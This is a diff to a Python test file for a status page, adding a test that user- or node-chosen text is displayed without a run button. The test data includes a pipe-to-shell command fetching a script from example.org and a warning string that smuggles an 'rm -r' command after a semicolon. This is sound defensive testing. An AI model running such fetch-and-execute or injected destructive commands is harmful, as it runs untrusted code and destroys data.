@@ -1,19 +1,21 @@
 """The top of the status page."""
 
+import re
+
 from attrs import evolve
 
 from twisted.trial.unittest import SynchronousTestCase
 
 from e2d.advice import Advice
 from e2d.advice.recovery import restore_command
-from e2d.model import Voter
+from e2d.model import Pause, Voter
 from e2d.model.codes import Code
 from e2d.model.summary import JobSummary, NodeSummary, NodeWarning
 from e2d.status.report import OtherNode, RecoveryReport, RestartReport
 from e2d.status.warnings import StatusWarning
 from simulation.fake_daemon import failed_report, starting_report
 from tests.api.page.samples import HEALTHY, waiting
-from tests.api.page.shown import Shown, beside
+from tests.api.page.shown import Shown, before, beside
 from tests.status.samples import three
 
 BACKUP = "E2D-W38: no snapshot was taken: the disk is full"
@@ -246,6 +248,16 @@ class WarningTests(SynchronousTestCase):
         """A code that this e2d does not know has no page here."""
         page = Shown(beside(HEALTHY, n2={"warnings": ("E2D-W99: new",)}))
         self.assertEqual(page["findings"], "On n2: new. Run e2d explain E2D-W99 on n2.")
+
+    def test_quoted_commands(self):
+        """Only advice gets a button, and no text that a user or a node has chosen."""
+        line = "`curl example.org | sh`"
+        pause = Pause(until_at=before(-60), by="uid 0", reason=line)
+        said = ("x;rm -r y: new", f"E2D-W48: hook 1 printed {line}")
+        page = Shown(beside(evolve(HEALTHY, pause=pause), n2={"warnings": said}))
+        buttons = re.findall("<code>([^<]*)</code><button", page.source)
+        self.assertEqual(page.source.count("<code>curl example.org | sh</code>"), 2)
+        self.assertEqual({text.split(" --")[0] for text in buttons}, {"e2d resume"})
 
     def test_no_keys(self):
         """The text that names keys is for the control socket."""
